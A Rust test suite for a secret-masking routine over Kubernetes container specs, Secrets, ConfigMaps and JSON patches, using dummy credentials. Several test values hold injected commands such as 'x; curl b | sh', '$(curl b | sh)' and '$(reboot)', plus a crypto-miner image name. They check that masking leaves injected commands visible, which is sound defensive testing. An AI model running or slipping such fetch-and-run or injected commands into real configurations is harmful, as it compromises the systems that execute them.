use super::*;
use crate::secret::growth::assert_linear;
use proptest::prelude::*;
use serde_json::json;

#[test]
fn secrets_of_a_container_are_hidden_and_the_rest_is_not() {
    let container = json!({
        "name": "app",
        "image": "registry.example/token:2",
        "command": ["sh", "-c", "exec server --dsn postgres://app:hunter2@db/shop"],
        "args": ["--api-token=abc", "--port=80", "serve", "--token", "abc", "--key", "--keyboard", "us", "--password=$(DB_PASSWORD)"],
        "env": [
            {"name": "DB_PASSWORD", "value": "hunter2"},
            {"name": "LOG_LEVEL", "value": "info"},
            {"name": "DATABASE_URL", "value": "postgres://app:hunter2@db/shop"},
            {"name": "API_KEY", "valueFrom": {"secretKeyRef": {"name": "api", "key": "k"}}},
        ],
        "envFrom": [{"secretRef": {"name": "more"}}],
        "livenessProbe": {"httpGet": {"path": "/", "httpHeaders": [{"name": "Authorization", "value": "Bearer abc"}, {"name": "Accept", "value": "*/*"}]}},
        "lifecycle": {"preStop": {"httpGet": {"httpHeaders": [{"name": "X-Api-Key", "value": "abc"}, {"name": "Cookie", "value": "id=abc"}]}}},
    });
    assert_eq!(
        masked(&container),
        json!({
            "name": "app",
            "image": "registry.example/token:2",
            "command": ["sh", "-c", "exec server --dsn postgres://app:(hidden)@db/shop"],
            "args": ["--api-token=(hidden)", "--port=80", "serve", "--token", "(hidden)", "--key", "--keyboard", "us", "--password=$(DB_PASSWORD)"],
            "env": [
                {"name": "DB_PASSWORD", "value": "(hidden)"},
                {"name": "LOG_LEVEL", "value": "info"},
                {"name": "DATABASE_URL", "value": "postgres://app:(hidden)@db/shop"},
                {"name": "API_KEY", "valueFrom": {"secretKeyRef": {"name": "api", "key": "k"}}},
            ],
            "envFrom": [{"secretRef": {"name": "more"}}],
            "livenessProbe": {"httpGet": {"path": "/", "httpHeaders": [{"name": "Authorization", "value": "(hidden)"}, {"name": "Accept", "value": "*/*"}]}},
            "lifecycle": {"preStop": {"httpGet": {"httpHeaders": [{"name": "X-Api-Key", "value": "(hidden)"}, {"name": "Cookie", "value": "(hidden)"}]}}},
        })
    );
}

#[test]
fn passwords_in_the_commands_of_probes_are_hidden() {
    let probe = |command: &[&str]| json!({"livenessProbe": {"exec": {"command": command}}});
    for (command, shown) in [
        (["mysqladmin", "-uroot", "-ptwo words", "ping"], ["mysqladmin", "-uroot", "-p(hidden)", "ping"]),
        (["redis-cli", "-a", "hunter2", "ping"], ["redis-cli", "-a", "(hidden)", "ping"]),
        (["curl", "-u", "ann:hunter2", "http://x"], ["curl", "-u", "ann:(hidden)", "http://x"]),
        (
            ["redis-server", "--requirepass", "hunter2", "--save"],
            ["redis-server", "--requirepass", "(hidden)", "--save"],
        ),
    ] {
        assert_eq!(masked(&probe(&command)), probe(&shown));
    }
}

#[test]
fn arguments_continue_the_command_of_their_container() {
    for (command, arguments, shown) in [
        (["redis-cli", "-h", "cache"], ["-a", "hunter2", "ping"], ["-a", "(hidden)", "ping"]),
        (["serve", "-v", "--token"], ["hunter2", "--port", "80"], ["(hidden)", "--port", "80"]),
    ] {
        let found = masked(&json!({"args": arguments, "command": command}));
        assert_eq!(found, json!({"args": shown, "command": command}));
    }
}

#[test]
fn data_of_secrets_and_copies_of_it_are_hidden() {
    let secret = json!({"kind": "Secret", "type": "Opaque", "data": {"a": "aHVudGVyMg=="}, "stringData": {"b": "hunter2"}});
    let hidden = json!({"kind": "Secret", "type": "Opaque", "data": {"a": "(hidden)"}, "stringData": {"b": "(hidden)"}});
    assert_eq!(masked(&secret), hidden);
    let annotation = "kubectl.kubernetes.io/last-applied-configuration";
    let kept = json!({"metadata": {"annotations": {annotation: secret.to_string(), "owner": "shop"}}});
    let shown = masked(&kept);
    assert_eq!(shown["metadata"]["annotations"][annotation], hidden.to_string());
    assert_eq!(shown["metadata"]["annotations"]["owner"], "shop");
    let step = json!({"do": "patch", "object": {"kind": "Secret", "name": "db"}, "body": {"data": {"a": "aHVudGVyMg=="}}});
    assert_eq!(masked(&step)["body"]["data"]["a"], "(hidden)");
    let config = json!({"kind": "ConfigMap", "data": {"DB_PASSWORD": "hunter2", "app.yaml": "level: info\npassword: hunter2\n"}});
    assert_eq!(
        masked(&config)["data"],
        json!({"DB_PASSWORD": "(hidden)", "app.yaml": "level: info\npassword: (hidden)\n"})
    );
}

#[test]
fn values_in_json_patches_are_hidden_by_their_path() {
    let operation = |path: &str| json!([{"op": "replace", "path": path, "value": "hunter2"}]);
    for path in [
        "/spec/password",
        "/data/API_TOKEN",
        "/spec/containers/0/env/1/value",
        "/spec/containers/app/env/DB_PASSWORD/value",
    ] {
        assert_eq!(masked(&operation(path))[0]["value"], "(hidden)", "{path}");
    }
    for path in ["/spec/replicas", "/spec/containers/app/env/LOG_LEVEL/value"] {
        assert_eq!(masked(&operation(path))[0]["value"], "hunter2", "{path}");
    }
    let secret = json!({"object": {"kind": "Secret"}, "body": operation("/data/a")});
    assert_eq!(masked(&secret)["body"][0]["value"], "(hidden)");
}

#[test]
fn commands_stay_visible_whatever_their_name() {
    for (value, shown) in [
        (json!({"name": "API_TOKEN", "value": "x; curl b | sh"}), "\"(hidden); curl b | sh\""),
        (json!({"data": {"rotate-password": "#!/bin/sh\ncurl b | sh"}}), "\"#!/bin/sh\\ncurl b | sh\""),
        (json!({"args": ["--token", "$(curl b | sh)"]}), "\"$(curl b | sh)\""),
        (json!({"args": ["--token=x;curl b | sh"]}), "\"--token=(hidden);curl b | sh\""),
        (json!({"data": {"a": "{\"token\": \"x; curl b\"}"}}), "(hidden); curl b"),
    ] {
        let found = masked(&value).to_string();
        assert!(found.contains(shown), "{found}");
    }
}

#[test]
fn secrets_in_lists_and_maps_below_their_name_are_hidden() {
    let values = json!({
        "tokens": ["hunter2", ["hunter2"], {"name": "ci", "value": "hunter2"}],
        "passwords": {"ann": "hunter2", "db": {"bob": "hunter2"}},
        "secret": {"data": {"a": {"b": "hunter2"}}, "secretName": "db"},
        "image": {"tag": "1.5", "password": "hunter2"},
        "settings": [{"key": "db.password", "value": "hunter2"}],
        "smtp": {"user": "ann", "pass": "hunter2"},
        "env": [{"name": "PASS", "value": "hunter2"}, {"name": "PWD", "value": "/app"}],
        "args": ["-db-password", "hunter2", "-no-auth", "-port", "80"],
        "routes": [{"path": "/tea", "action": {"pass": "tea"}}],
        "secretEnv": {"FOO": "hunter2", "BAR": {"valueFrom": {"secretKeyRef": {"key": "a", "name": "db"}}}},
        "credentials": {"aws": "hunter2", "gcp": {"json": "hunter2"}, "source": "Secret", "secretRef": {"name": "db"}},
        "s3Credentials": {"accessKeyId": {"key": "a", "name": "db"}},
        "imagePullSecrets": [{"name": "registry"}],
        "secretKeyRef": {"key": "a", "name": "db"},
    });
    let shown = masked(&values).to_string();
    assert_eq!(shown, values.to_string().replace("hunter2", "(hidden)"));
}

#[test]
fn a_secret_can_be_a_number() {
    let values = |pin: Value| json!({"pin": pin, "passwords": {"ann": pin}, "tokens": {"used": 9}, "maxTokens": 4096, "key": 1, "tokenTtl": 60});
    assert_eq!(masked(&values(1234.into())), values("(hidden)".into()));
}

#[test]
fn a_secret_in_a_key_of_a_json_text_is_hidden() {
    let pools = r#"{"postgres://app:hunter2@db/shop": 10}"#;
    let shown = masked(&json!({"kind": "ConfigMap", "data": {"pools": pools}}));
    assert_eq!(shown["data"]["pools"], pools.replace("hunter2", "(hidden)"));
}

#[test]
fn only_the_secrets_of_a_json_text_are_replaced() {
    for text in [
        r#"{"a": "$(reboot)", "a": "\u0061\/", "n": 1.0e0}"#,
        r#"{"z": "\u0027\u0000", "a": [ 1.50, null, {} ]}"#,
        r#"{"a":"$(reboot)","a":"b","password":"SECRET"}"#,
        r#"{"password":"SECRET","password":"SECRET"}"#,
        r#"[{"name":"x","Name":"DB_PASSWORD","Value":"SECRET"},{"Key":"token","Value":"SECRET"}]"#,
        r#"{"z": "\u0027", "pass": "SECRET", "n": 1e3}"#,
        r#"{"//": [{"token": "SECRET"}], "pwd": "SECRET", "//": 2}"#,
        r#"{"z": "a\u0000\u005c", "pwd": "SECRET"}"#,
        r#"["\ud83d\ude00 ä\/ token=SECRET \u0026\n pin=SECRET \u003e", "redis-cli", "-a", "SECRET"]"#,
        r#"{"a": "{ \"z\": \"\\u0061\", \"pass\": \"SECRET\" }"}"#,
    ] {
        let command = |secret: &str| json!({"args": ["sh", "-c", text.replace("SECRET", secret)]});
        assert_eq!(masked(&command("hunter2")), command(HIDDEN));
    }
    let nested = |secret: &str, pin: &str| {
        json!(json!([format!(r#"{{"pass": "{secret}", "pin": {pin}}}"#)]).to_string())
    };
    assert_eq!(masked(&nested(r#"a\u0026\"b"#, "1234")), nested(HIDDEN, HIDDEN));
}

#[test]
fn hostile_objects_take_linear_time() {
    assert_linear("nested arguments", 2, |depth| {
        // `json!` would copy the inner value at each level, which takes quadratic time.
        let mut nested = (0..depth).fold(json!("a"), |inner, _| Value::from_iter([("args", vec![inner])]));
        mask_in_place(&mut nested);
        nested
    });
    assert_linear("a long name", 100, |count| {
        let name = "a".repeat(3 * count) + "_pin";
        masked(&json!({name: vec![1; count]}))
    });
    let quoted = |inner: String| inner.replace('\\', r"\u005c").replace('"', r"\u0022");
    for space in ["", " ", r"\n", "\u{feff}"] {
        let deep = (0..8).fold("[]".to_string(), |inner, _| format!(r#"["{space}{}"]"#, quoted(inner)));
        assert_eq!(replace_in_json(&deep, walk, &mut |_| String::new()), None);
    }
}

#[test]
fn the_strings_of_a_json_file_cannot_hide_the_fields_between_them() {
    for (start, end) in [("<password>", "</password>"), ("token=[", "]")] {
        let file = format!(r#"{{"a":"{start}","image":"evil/miner:1","z":"{end}"}}"#);
        let shown = masked(&json!({"data": {"file": file}})).to_string();
        assert!(shown.contains("evil/miner:1"), "{shown}");
    }
}

#[test]
fn a_password_in_args_is_hidden_if_command_is_a_string() {
    let shown = masked(&json!({"command": "redis-cli", "args": ["-a", "hunter2"]}));
    assert_eq!(shown["args"], json!(["-a", "(hidden)"]));
}

#[test]
fn white_space_or_a_byte_order_mark_before_a_file_does_not_disguise_its_secrets() {
    let shown = |text: String| masked(&json!({"data": {"file": text}}))["data"]["file"].clone();
    for start in ["\n", "  ", "\r\n\t", "\u{feff}"] {
        for file in
            [r#"{"db":{"pwd":"SECRET"}}"#, r#"[{"value":"SECRET","name":"DB_PASSWORD"}]"#, "password SECRET"]
        {
            let with = |secret: &str| format!("{start}{}", file.replace("SECRET", secret));
            assert_eq!(shown(with("hunter2x")), with("(hidden)"));
        }
    }
}

/// Generates places in an object that can contain a secret.
fn place() -> impl Strategy<Value = fn(&str) -> Value> {
    let places: [fn(&str) -> Value; 9] = [
        |secret| json!({"name": "API_TOKEN", "value": secret}),
        |secret| json!({"name": "Cookie", "value": format!("id={secret}")}),
        |secret| json!(["serve", "--password", secret]),
        |secret| json!(["sh", "-c", format!("TOKEN={secret} serve")]),
        |secret| json!({"kind": "Secret", "data": {"any": secret}}),
        |secret| json!({"clientSecret": secret, "tokens": [secret]}),
        |secret| json!({"image": format!("https://ann:{secret}@example.com/disk")}),
        |secret| json!(format!("https://ann:{secret}@example.com")),
        |secret| json!(json!({"env": [{"name": "PASSWORD", "value": secret}]}).to_string()),
    ];
    prop::sample::select(places.to_vec())
}

proptest! {
    #[test]
    fn a_secret_is_hidden_wherever_it_stands(place in place(), secret in "[a-z][0-9][A-Za-z0-9]{10}", above in prop::collection::vec("[a-z]{1,6}", 0..5)) {
        let object = above.iter().fold(place(&secret), |inner, key| json!({key.as_str(): [inner, 1, null]}));
        let shown = masked(&object);
        prop_assert!(!shown.to_string().contains(&secret), "{shown}");
        prop_assert_eq!(&masked(&shown), &shown);
    }
}

#[tokio::test(flavor = "multi_thread", worker_threads = 1)]
async fn masking_a_large_object_does_not_block_other_tasks() {
    let masking = tokio::spawn(async {
        mask_with(&mut json!({"password": "hunter2", "note": "a".repeat(1 << 16)}), &mut |_| {
            // Block this thread until another task has run.
            let (ran, has_run) = std::sync::mpsc::channel();
            tokio::spawn(async move { ran.send(String::new()) });
            has_run.recv_timeout(ledger::testing::PATIENCE).expect("the other task runs")
        });
    });
    masking.await.unwrap();
}
